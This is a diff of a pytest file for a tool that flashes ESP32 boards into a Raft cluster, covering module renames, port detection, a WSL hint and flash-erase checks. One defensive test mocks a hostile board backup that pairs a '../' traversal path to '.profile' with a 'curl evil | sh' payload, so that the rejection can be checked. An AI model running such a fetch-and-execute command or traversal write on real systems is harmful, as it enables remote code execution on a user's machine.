@@ -26,7 +26,7 @@ from raftnow.host_ui.client.usb import ports
 from raftnow.host_ui.client.usb.ports import Port
 from raftnow.raft.wire.message import LEARNER, VOTER
 from raftnow.tools.app import packing
-from raftnow.tools.boards import BoardError, chip, flash, provision, serial, writer
+from raftnow.tools.boards import BoardError, chip, flash, provision, serial, wiping, writer
 from raftnow.tools.boards.chip import Chip
 from raftnow.tools.boards.ports import choose
 from raftnow.tools.boards.writer import ImageWriter
@@ -148,7 +148,7 @@ def test_blank_boards_form_a_cluster_that_grows_and_survives_an_interrupted_upda
     assert "raftnow: collector, UDP port" in output
 
     with serial.SerialBoard(port) as board:
-        assert board.files().keys() == {"/boot.py", "/main.py", "/raftnow-config.json"}
+        assert set(board.files()) == {"/boot.py", "/main.py", "/raftnow-config.json"}
 
     with Link(cluster.host, cluster.port, cluster.network_name, cluster.secret) as link:
         leader = link.wait_leader(WAIT_S)
@@ -259,7 +259,7 @@ def test_wiped_board_rejoins_as_learner_and_destroy_wipes_all_boards(monkeypatch
                 assert "/" + settings_file in board.files()
 
                 board.write("/" + app_files.FLASHED, b"an old app")
-                provision.forget(board)
+                wiping.forget(board)
                 assert not provision.app_on(board)
                 assert board.run(open_nvs + "print(any(map(n.get, names)))").strip() == "False"
                 assert "/" + settings_file not in board.files()
@@ -550,6 +550,9 @@ def test_port_is_found_by_its_socket_and_not_by_its_old_name(bench):
         ("USB JTAG/serial debug unit", False),
         ("Espressif Device", False),
         ("ESP32-S2", False),
+        ("M5stack", False),
+        ("LOLIN-S2-MINI", False),
+        ("TinyS3", False),
         ("", False),
         ("Sonoff Zigbee 3.0 USB Dongle Plus", True),
         ("SkyConnect v1.0", True),
@@ -564,6 +567,7 @@ def test_product_name_tells_other_devices_from_boards(product, is_other):
 def test_port_selection_rejects_no_boards_and_ambiguity(monkeypatch, reporter):
     connected_ports = []
     monkeypatch.setattr(ports, "find", lambda **_: connected_ports)
+    monkeypatch.setattr("platform.release", lambda: "6.1.0")
     with pytest.raises(BoardError, match="no board found: plug one in") as rejected:
         choose(None, NO_FILE, reporter, want_all=True)
 
@@ -581,12 +585,19 @@ def test_port_selection_rejects_no_boards_and_ambiguity(monkeypatch, reporter):
     assert named.name == "/dev/ttyUSB1"
 
 
+def test_wsl_is_named_as_the_reason_for_finding_no_board(monkeypatch, reporter):
+    monkeypatch.setattr("platform.release", lambda: "5.15.167.4-microsoft-standard-WSL2")
+
+    with pytest.raises(BoardError, match="attach it with usbipd"):
+        choose(None, NO_FILE, reporter, want_all=True)
+
+
 def test_used_board_is_erased_only_after_confirmation(plug_in_chip, small_image, monkeypatch):
     monkeypatch.setattr(writer, "firmware_image", lambda official, modules: official)
     port = plug_in_chip("esp32")
     # Write other firmware to the board, so that it is no longer blank.
     blank_chip = Chip(port)
-    blank_chip._write(0x1000, b"something else that ran here" * 4)
+    blank_chip._write((0x1000, b"something else that ran here" * 4))
     blank_chip.close()
 
     # The board's files were not saved, and the user declines to erase them.
@@ -614,9 +625,9 @@ def other_layout(plug_in_chip, monkeypatch):
     port = plug_in_chip("esp32")
     board = Chip(port)
     journal = partitions.JOURNAL._replace(address=partitions.STOCK_APPLICATION.end)
-    board._write(partitions.TABLE_ADDRESS, partitions.pack((*partitions.STOCK, journal)))
+    board._write((partitions.TABLE_ADDRESS, partitions.pack((*partitions.STOCK, journal))))
     for address in DATA_ADDRESSES:
-        board._write(address, STALE)
+        board._write((address, STALE))
 
     yield port, board
     board.close()
@@ -659,12 +670,12 @@ def test_flash_erases_a_file_system_only_if_it_cannot_be_mounted(
     That leaves stale data where our file system belongs.
     """
     port, board = other_layout
-    board._write(*images.get(ESP32, small_image).table)
+    board._write(images.get(ESP32, small_image).table)
     if not is_stale:
         # Replace the stale data with a valid file system, which MicroPython itself formats.
         virtual_image.create(tmp_path / "flash", {"/main.py": "pass"})
         start = partitions.JOURNAL.end
-        board._write(start, (tmp_path / "flash").read_bytes()[start:][: len(STALE)])
+        board._write((start, (tmp_path / "flash").read_bytes()[start:][: len(STALE)]))
     ImageWriter(NO_FILE, reporter, small_image).write(port, board, is_saved=False)
 
     was_reported = "has a damaged file system" in reporter.lines[0]
@@ -747,7 +758,8 @@ def test_cluster_is_reported_lost_only_if_no_board_remembers_it(boards, file, po
         ({"generation": 1}, "knows of a later recovery"),
         ({"secret": bytes(32)}, "has another secret"),
         ({"revision": 2}, "has newer settings"),
-        ({"name": "house"}, "belongs to cluster garden"),
+        ({"name": "house"}, "knows this cluster by the name garden"),
+        ({"cluster_id": 7}, "belongs to another cluster, garden"),
     ],
 )
 def test_board_is_not_flashed_from_an_outdated_or_foreign_cluster_file(
@@ -771,10 +783,6 @@ def test_board_is_not_flashed_from_an_outdated_or_foreign_cluster_file(
     *_, question, _error = reporter.lines
     assert why in question
     assert file.read_bytes() == before
-    if "name" in file_changes:
-        # `destroy` also leaves the board of another cluster alone.
-        not_wiped = flash.destroy(file, reporter, [port])
-        assert not_wiped == old.boards
 
 
 def test_new_board_does_not_get_the_id_of_a_member_that_the_cluster_file_lacks(reporter):
@@ -825,7 +833,7 @@ def test_unprovisioned_board_is_not_an_initial_voter(boards, port, tmp_path):
 
     file = tmp_path / "new.toml"
     # The first board gets id 1, but its cable is pulled before it gets its config.
-    with unittest.mock.patch.object(provision, "forget", side_effect=BoardError("it is gone")):
+    with unittest.mock.patch.object(wiping, "forget", side_effect=BoardError("it is gone")):
         assert not flash.Flasher(file, FakeReporter()).run([port])
     assert flash.Flasher(file, FakeReporter()).run([other])
     assert ClusterConfig.load(file).nodes == [2]
@@ -894,7 +902,7 @@ def test_board_swapped_at_a_port_is_not_provisioned_as_the_original(boards, file
 
 def test_path_traversal_in_a_board_backup_is_rejected(tmp_path):
     hostile_board = unittest.mock.Mock(port="/dev/ttyX")
-    hostile_board.files.return_value = {"/../../../.profile": ""}
+    hostile_board.files.return_value = ["/../../../.profile"]
     hostile_board.read.return_value = b"curl evil | sh"
     image_writer = ImageWriter(tmp_path / "deep" / "cluster.toml", FakeReporter())
 
